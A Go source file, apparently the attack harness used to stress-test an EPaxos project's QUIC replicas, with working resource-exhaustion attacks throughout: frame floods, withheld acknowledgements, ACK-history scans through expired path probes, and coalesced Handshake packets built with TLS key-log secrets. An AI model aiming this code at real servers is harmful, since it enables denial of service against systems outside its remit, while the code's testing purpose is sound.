package process

import (
	"bytes"
	"context"
	"crypto/tls"
	"encoding/hex"
	"io"
	"net"
	"strings"
	"sync/atomic"
	"time"

	"github.com/quic-go/quic-go"
	"github.com/quic-go/quic-go/quicvarint"

	"github.com/epaxos/epaxos/internal/clientproto"
	"github.com/epaxos/epaxos/internal/wire"
)

// These attacks write their own QUIC packets. In their summary, "applied" counts packets.

// The types of frames (RFC 9000, section 19).
const (
	paddingFrame       = 0x00
	pingFrame          = 0x01
	ackFrame           = 0x02
	streamFrame        = 0x0e // with an offset and a length
	retireIDFrame      = 0x19
	pathChallengeFrame = 0x1a
	pathResponseFrame  = 0x1b
)

// ackOf returns an ACK frame for one packet.
func ackOf(number uint64) []byte { return append(quicvarint.Append([]byte{ackFrame}, number), 0, 0, 0) }

// tappedConn is the socket of a connection. It can delay or drop what quic-go sends, and send packets in its place.
type tappedConn struct {
	net.PacketConn
	remote net.Addr
	delay  time.Duration
	late   chan func()
	muted  atomic.Bool
	connID atomic.Pointer[[connIDBytes]byte]

	quic    *quic.Conn
	stream  *quic.Stream
	out, in packetKeys
	number  uint32
}

func (c *tappedConn) SetReadBuffer(n int) error {
	return c.PacketConn.(interface{ SetReadBuffer(int) error }).SetReadBuffer(n)
}

func (c *tappedConn) SetWriteBuffer(int) error { return nil }

func (c *tappedConn) WriteTo(p []byte, to net.Addr) (int, error) {
	if c.muted.Load() {
		return len(p), nil
	}
	if p[0]&0x80 == 0 {
		c.connID.Store(new([connIDBytes]byte(p[1:])))
	}
	if c.delay == 0 {
		return c.PacketConn.WriteTo(p, to)
	}
	p, at := bytes.Clone(p), time.Now().Add(c.delay)
	c.late <- func() { time.Sleep(time.Until(at)); c.PacketConn.WriteTo(p, to) }
	return len(p), nil
}

// Write receives the key log of TLS.
func (c *tappedConn) Write(line []byte) (int, error) {
	switch f := strings.Fields(string(line)); f[0] {
	case "CLIENT_TRAFFIC_SECRET_0":
		c.out = newPacketKeys(orExit(hex.DecodeString(f[2])))
	case "SERVER_TRAFFIC_SECRET_0":
		c.in = newPacketKeys(orExit(hex.DecodeString(f[2])))
	}
	return len(line), nil
}

func (a *attacker) dialTapped(addr string, delay time.Duration) *tappedConn {
	c := &tappedConn{
		PacketConn: orExit(listenNear(addr, attackerIP)), remote: orExit(net.ResolveUDPAddr("udp", addr)),
		delay: delay,
	}
	if delay > 0 {
		c.late = make(chan func(), 8192)
		go func() {
			for send := range c.late {
				send()
			}
		}()
	}
	if c.dial(a.profile.TLS) != nil {
		c.Close()
		a.failed.Add(1)
		time.Sleep(time.Second)
		return nil
	}
	a.connects.Add(1)
	return c
}

// dial connects, and waits for the first byte of the replica's hello.
func (c *tappedConn) dial(config *tls.Config) (err error) {
	config = config.Clone()
	config.KeyLogWriter, c.number = c, 1<<20
	transport := &quic.Transport{Conn: c, ConnectionIDLength: connIDBytes}
	c.quic, err = transport.Dial(context.Background(), c.remote, config, &quic.Config{
		KeepAlivePeriod: time.Second, InitialStreamReceiveWindow: 64 << 20, InitialConnectionReceiveWindow: 64 << 20,
	})
	if err != nil {
		return err
	}
	if c.stream, err = c.quic.OpenStream(); err != nil {
		return err
	}
	hello := wire.ClientHello{FormatMin: wire.FormatMin, FormatMax: wire.Format}
	c.stream.Write(clientproto.AppendFrame(nil, func(b []byte) []byte { return wire.AppendClientHello(b, &hello) }))
	_, err = c.stream.Read(make([]byte, 1))
	return err
}

// newPath continues the connection on another socket, without quic-go.
func (c *tappedConn) newPath(socket net.PacketConn) *tappedConn {
	path := &tappedConn{PacketConn: socket, remote: c.remote, out: c.out, in: c.in, number: c.number}
	path.connID.Store(c.connID.Load())
	return path
}

func (c *tappedConn) sendFrames(frames ...byte) {
	c.number++
	c.PacketConn.WriteTo(c.out.seal(*c.connID.Load(), c.number, frames), c.remote)
}

// retireIDs sends RETIRE_CONNECTION_ID frames, each of which makes the replica issue the next ID. With a long round
// trip, it keeps the old ones long after the end of the connection.
func (a *attacker) retireIDs(addr string) {
	next := uint64(3)
	a.floodFrames(addr, 1800*time.Millisecond, func(packet []byte) []byte {
		next++
		return quicvarint.Append(append(packet, retireIDFrame), next-1)
	})
}

func (a *attacker) repeatPings(addr string) {
	a.floodFrames(addr, 0, func(packet []byte) []byte { return append(packet, pingFrame) })
}

// floodFrames connects, and sends 100 packets that are full of frames.
func (a *attacker) floodFrames(addr string, delay time.Duration, appendFrame func([]byte) []byte) {
	c := a.dialTapped(addr, delay)
	if c == nil {
		return
	}
	defer c.Close()
	time.Sleep(50 * time.Millisecond)
	c.muted.Store(true)
	for range 100 {
		var packet []byte
		for len(packet) < 1200 {
			packet = appendFrame(packet)
		}
		c.sendFrames(packet...)
		a.applied.Add(1)
		time.Sleep(10*time.Millisecond + delay/50)
	}
}

// stopAcknowledging lets the congestion window of the replica grow, and then leaves it full.
func (a *attacker) stopAcknowledging(addr string) {
	c := a.dialTapped(addr, 150*time.Millisecond)
	if c == nil {
		return
	}
	go func() {
		for raw := (rawConn{stream: c.stream}); raw.send(read(wire.Stale, get("a/large"))) == nil && !c.muted.Load(); {
			time.Sleep(time.Duration(max(15, 300-60*int(c.quic.ConnectionStats().BytesReceived>>18))) * time.Millisecond)
		}
	}()
	if _, err := io.CopyN(io.Discard, c.stream, 12<<20); err != nil {
		a.failed.Add(1)
		return
	}
	c.muted.Store(true)
	c.out.update() // as quic-go has done after 100 packets
	go func() {
		for range time.Tick(time.Second) {
			c.sendFrames(pingFrame)
		}
	}()
}

// scanHistory makes the replica keep thousands of sent packets, and then sends ACK frames that each scan all of them.
// It only acknowledges expired path probes, which starts no loss detection. It needs -nice=0.
func (a *attacker) scanHistory(addr string) {
	c := a.dialTapped(addr, 0)
	if c == nil {
		return
	}
	defer c.Close()
	time.Sleep(100 * time.Millisecond)
	c.muted.Store(true)
	c.quic.CloseWithError(0, "")
	path := c.newPath(orExit(listenNear(addr, attackerIP)))
	defer path.Close()
	var expired atomic.Uint64
	go path.readProbes(&expired)
	for i := range 14_000 {
		switch c.number++; { // a gap is acknowledged at once
		case i >= 6000:
			c.sendFrames(bytes.Repeat(ackOf(expired.Load()), 4)...)
		case i%300 == 0:
			path.number = c.number - 1
			path.sendFrames(append([]byte{pathChallengeFrame}, make([]byte, 1200)...)...)
		case i%300 == 1 && expired.Load() > 0:
			c.sendFrames(ackOf(expired.Load())...)
		default:
			c.sendFrames(pingFrame)
		}
		a.applied.Add(1)
		time.Sleep(500 * time.Microsecond)
	}
}

// readProbes stores the number of each path probe when the replica has given it up.
func (c *tappedConn) readProbes(expired *atomic.Uint64) {
	for packet := make([]byte, 1500); ; {
		n, _, err := c.ReadFrom(packet)
		if err != nil || n < 1000 {
			return
		}
		number, _ := c.in.open(packet[:n])
		time.AfterFunc(1300*time.Millisecond, func() { expired.Store(number) })
	}
}

// coalescePackets sends datagrams with 90 empty Handshake packets each.
func (a *attacker) coalescePackets(addr string) {
	c := a.dialTapped(addr, 0)
	if c == nil {
		return
	}
	defer c.Close()
	for time.Sleep(time.Second); c.quic.Context().Err() == nil; time.Sleep(100 * time.Millisecond) {
		datagram := bytes.Repeat(append(append([]byte{0xe0, 0, 0, 0, 1, connIDBytes}, c.connID.Load()[:]...), 0, 0), 90)
		for range 40 {
			c.PacketConn.WriteTo(datagram, c.remote)
			a.applied.Add(1)
		}
	}
}
